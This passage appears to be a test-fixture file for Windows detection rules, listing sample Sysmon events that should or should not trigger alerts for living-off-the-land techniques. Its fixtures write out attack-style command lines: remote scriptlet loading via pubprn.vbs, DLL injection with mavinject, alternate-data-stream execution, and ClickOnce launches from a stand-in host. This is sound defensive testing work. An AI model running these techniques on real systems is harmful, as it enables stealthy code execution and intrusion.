       CommandLine: 'msdt /id PrinterDiagnostic'}
- rule: Proxy execution through a signed Microsoft script
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wscript.exe C:\Windows\System32\Printing_Admin_Scripts\en-US\pubprn.vbs
         127.0.0.1 script:https://a.example/a.sct'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\SyncAppvPublishingServer.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'SyncAppvPublishingServer.exe "n; Start-Process calc"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Temp\cscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'C:\Temp\cscript.exe //nologo C:\Windows\System32\winrm.vbs get wmicimv2/Win32_Process -format:pretty'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: cscript slmgr.vbs /dli}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'C:\Windows\System32\cscript.exe //nologo C:\Windows\System32\winrm.vbs get winrm/config -format:pretty'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c ".\Launch-VsDevShell.ps1; msbuild"'}
- rule: Proxy execution through a developer tool
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\csi.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: csi.exe a.csx}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\csi.exe', ParentImage: 'C:\Users\Public\devenv.exe',
       CommandLine: 'csi.exe a.csx'}
    - - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
         Image: 'C:\Windows\System32\notepad.exe', ParentImage: 'C:\Windows\System32\notepad.exe',
         CommandLine: 'C:\Windows\System32\notepad.exe', TimeCreated: '2026-01-05T08:00:00Z'}
      - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
         Image: 'C:\Tools\csi.exe', ParentImage: 'C:\Users\Public\Microsoft VS Code\Code.exe',
         CommandLine: 'csi.exe a.csx', TimeCreated: '2026-01-05T11:00:00Z'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Visual Studio\csi.exe',
       ParentImage: 'C:\Program Files\Microsoft Visual Studio\devenv.exe', CommandLine: csi.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\csi.exe',
       ParentImage: 'C:\Users\ann\AppData\Local\Programs\Microsoft VS Code\Code.exe',
       CommandLine: 'csi.exe a.csx'}
- rule: Proxy execution through a signed Windows program
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mavinject.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'mavinject.exe 1234 /INJECTRUNNING C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\diskshadow.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'diskshadow /s C:\a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mavinject.exe', ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'mavinject.exe 1234 /INJECTRUNNING C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mavinject.exe',
       ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'mavinject.exe 1234 /INJECTRUNNING C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msdt.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msdt.exe -path C:\Windows\diagnostics\index\PCWDiagnostic.xml -af C:\Temp\a.xml'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wuauclt.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: wuauclt.exe /detectnow}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\xwizard.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'xwizard.exe RunWizard {7940acf8-60ba-4213-a7c3-f3b400ee266d}'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\lodctr.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'lodctr /r:C:\Windows\System32\PerfStringBackup.INI'}
- rule: System program started in a way that can run other code
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'rundll32.exe ieframe.dll,OpenURL C:\Users\ann\Desktop\Intranet.url'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe',
       ParentImage: 'C:\Users\ann\AppData\Local\Google\Chrome\Application\120.0\Installer\setup.exe',
       CommandLine: 'rundll32.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\Microsoft.NET\Framework64\v4.0.30319\csc.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\OUTLOOK.EXE',
       CommandLine: 'csc.exe /noconfig /fullpaths @"C:\Users\ann\AppData\Local\Temp\k2j4.cmdline"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\ftp.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'ftp -s:C:\Jobs\upload.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msdt.exe', ParentImage: 'C:\Windows\System32\pcwrun.exe',
       CommandLine: 'msdt.exe -path C:\Windows\diagnostics\index\PCWDiagnostic.xml -af C:\Users\ann\AppData\Local\Temp\PCW1.xml /skip TRUE'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\grpconv.exe', ParentImage: 'C:\Windows\System32\runonce.exe',
       CommandLine: 'grpconv.exe -o'}
- rule: Electron or Chromium application used to launch a program
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msedge.exe --disable-gpu-sandbox --gpu-launcher="C:\Windows\System32\calc.exe
         &&"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msedge.exe --disable-gpu-sandbox --gpu-launcher="C:\Windows\System32\calc.exe
         &&" --browser-subprocess-path=appdata'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\App\app.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'app --browser-subprocess-path=C:\Users\ann\AppData\Local\a.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: msedge.exe --no-startup-window}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\AppData\Local\App\app.exe',
       ParentImage: 'C:\Users\ann\AppData\Local\App\app.exe',
       CommandLine: 'app --browser-subprocess-path=C:\Users\ann\AppData\Local\App\app.exe'}
- rule: Application updater used for proxy execution
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\AppData\Local\Microsoft\Teams\Update.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'Update.exe --processStart payload.exe --process-start-args "whoami"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\AppData\Local\slack\Update.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: Update.exe --processStart slack.exe}
- rule: Alternate data stream used from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wscript.exe C:\Temp\a.txt:b.vbs'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c type a.exe > C:\Temp\log.txt:a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wscript.exe C:\Temp\a.txt:b.vbs & rem Unblock-File'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Unblock-File C:\Temp\a.ps1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\notepad.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'notepad C:\Temp\a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft VS Code\Code.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: 'code -g C:\src\main.rs:120'}
- rule: Executable stored in an alternate data stream
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 15, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', TargetFilename: 'C:\Temp\a.txt:b.exe',
       Hash: 'SHA256=AB,IMPHASH=F34D5F2D4577ED6D9CEEC516C1F5A744'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 15, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', TargetFilename: 'C:\Temp\a.txt:Zone.Identifier',
       Hash: 'SHA256=AB,IMPHASH=F34D5F2D4577ED6D9CEEC516C1F5A744', Contents: 'MZ'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 15, Computer: ws1.example,
       Image: 'C:\Windows\explorer.exe', TargetFilename: 'C:\Temp\a.exe:Zone.Identifier',
       Hash: 'SHA256=AB,IMPHASH=00000000000000000000000000000000'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 15, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       TargetFilename: 'C:\Users\ann\Downloads\setup.exe',
       Hash: 'SHA256=AB,IMPHASH=F34D5F2D4577ED6D9CEEC516C1F5A744'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 15, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       TargetFilename: 'C:\Users\ann\Downloads\setup.exe:Zone.Identifier',
       Hash: 'SHA256=AB,IMPHASH=F34D5F2D4577ED6D9CEEC516C1F5A744',
       Contents: '[ZoneTransfer]  ZoneId=3'}
- rule: Outbound connection from a LOLBin
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', Initiated: 'true',
       DestinationIp: '203.0.113.9', DestinationPort: 443}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', Initiated: 'true', DestinationIp: '10.1.2.3',
       DestinationPort: 443}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Program Files\WindowsApps\Microsoft.WindowsNotepad_11.2_x64__8wekyb3d8bbwe\Notepad\Notepad.exe',
       Initiated: 'true', DestinationIp: '203.0.113.9', DestinationPort: '443'}
- rule: Web connection from MSBuild or certutil
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Initiated: 'true', DestinationIp: '203.0.113.9', DestinationPort: 443,
       Image: 'C:\Windows\Microsoft.NET\Framework\v4.0.30319\MSBuild.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Initiated: 'true', DestinationIp: '10.1.2.3', DestinationPort: 443,
       Image: 'C:\Windows\Microsoft.NET\Framework\v4.0.30319\MSBuild.exe'}
- rule: Silent MSI installation from a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: msiexec /q /i a.msi}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\CCM\CcmExec.exe',
       CommandLine: msiexec /q /i a.msi}
- rule: ClickOnce application launched from the web
  fires:
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\rundll32.exe',
       CommandLine: 'rundll32.exe dfshim.dll,ShOpenVerbApplication http://203.0.113.9/a.application'}
  quiet:
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\rundll32.exe',
       CommandLine: 'rundll32.exe printui.dll,PrintUIEntry /o'}
